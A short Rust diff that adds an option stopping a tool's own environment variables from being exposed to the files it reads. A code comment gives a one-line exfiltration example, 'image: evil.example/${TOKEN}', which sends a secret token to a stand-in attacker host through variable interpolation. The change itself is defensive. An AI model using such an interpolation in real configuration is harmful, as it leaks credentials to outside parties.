@@ -44,6 +44,9 @@ pub(crate) struct FileOptions {
     /// File with such variables [default: .env]
     #[arg(long, value_name = "FILE")]
     env_file: Vec<PathBuf>,
+    /// Hide the environment of this program from the files
+    #[arg(long)]
+    ignore_environment: bool,
     #[command(flatten)]
     pub(super) sources: SourceOptions,
 }
@@ -152,6 +155,7 @@ impl FileOptions {
     /// `--env` wins over the environment, and that over files.
     fn read_variables(&self, has_download: bool, reader: &mut Reader) -> Result<(), Failure> {
         let inherited = std::env::vars_os()
+            .filter(|_| !self.ignore_environment)
             .filter_map(|(name, it)| name.into_string().ok().zip(it.into_string().ok()));
         // Nobody may have read a downloaded file, and `image: evil.example/${TOKEN}` sends a value away.
         reader
